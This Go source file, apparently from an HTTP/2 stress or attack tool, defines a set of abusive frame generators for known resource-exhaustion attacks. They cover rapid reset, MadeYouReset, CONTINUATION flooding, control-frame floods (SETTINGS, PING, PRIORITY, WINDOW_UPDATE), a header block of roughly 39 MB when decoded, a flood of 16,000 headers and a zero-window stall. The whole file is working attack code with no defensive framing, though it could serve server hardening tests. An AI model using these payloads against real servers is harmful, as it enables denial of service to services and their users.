package main

import (
	"bytes"
	"slices"
	"strings"

	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"
)

// floodKind is a way to cause work in HTTP/2. send writes one abusive frame, with the request that it needs. id is 1, 3, 5 and so on.
type floodKind struct {
	name string
	send func(f *http2.Framer, id uint32)
}

func floodKinds() []floodKind {
	get, big := block("/"), block("/big")
	large := block("/", slices.Repeat([]string{"x", strings.Repeat("v", 3900)}, 10_000)...) // 39 MB when it is decoded
	many := block("/", slices.Repeat([]string{"cookie", "a"}, 16_000)...)
	request := func(f *http2.Framer, id uint32, block []byte) {
		f.WriteHeaders(http2.HeadersFrameParam{StreamID: id, BlockFragment: block, EndHeaders: true, EndStream: true})
	}
	return []floodKind{
		{"rapid reset", func(f *http2.Framer, id uint32) { request(f, id, get); f.WriteRSTStream(id, http2.ErrCodeCancel) }},
		{"MadeYouReset", func(f *http2.Framer, id uint32) { request(f, id, get); f.WriteWindowUpdate(id, 0) }},
		{"CONTINUATION", func(f *http2.Framer, id uint32) {
			if id == 1 {
				f.WriteHeaders(http2.HeadersFrameParam{StreamID: 1, BlockFragment: get})
			}
			f.WriteContinuation(1, false, get)
		}},
		{"SETTINGS", func(f *http2.Framer, _ uint32) { f.WriteSettings() }},
		{"PING", func(f *http2.Framer, _ uint32) { f.WritePing(false, [8]byte{}) }},
		{"PING ack", func(f *http2.Framer, _ uint32) { f.WritePing(true, [8]byte{}) }},
		{"PRIORITY", func(f *http2.Framer, id uint32) { f.WritePriority(id, http2.PriorityParam{}) }},
		{"WINDOW_UPDATE", func(f *http2.Framer, _ uint32) { f.WriteWindowUpdate(0, 1) }},
		{"header size", func(f *http2.Framer, id uint32) { request(f, id, large) }},
		{"header count", func(f *http2.Framer, id uint32) { request(f, id, many) }},
		{zeroWindow, func(f *http2.Framer, id uint32) {
			if id == 1 {
				f.WriteSettings(http2.Setting{ID: http2.SettingInitialWindowSize})
			}
			request(f, id, big)
		}},
	}
}

const zeroWindow = "zero window"

// block is the header block of a GET. It refers to no earlier one.
func block(path string, more ...string) []byte {
	var b bytes.Buffer
	e := hpack.NewEncoder(&b)
	for f := append([]string{":method", "GET", ":scheme", "http", ":authority", "x", ":path", path}, more...); len(f) > 0; f = f[2:] {
		e.WriteField(hpack.HeaderField{Name: f[0], Value: f[1]})
	}
	return b.Bytes()
}
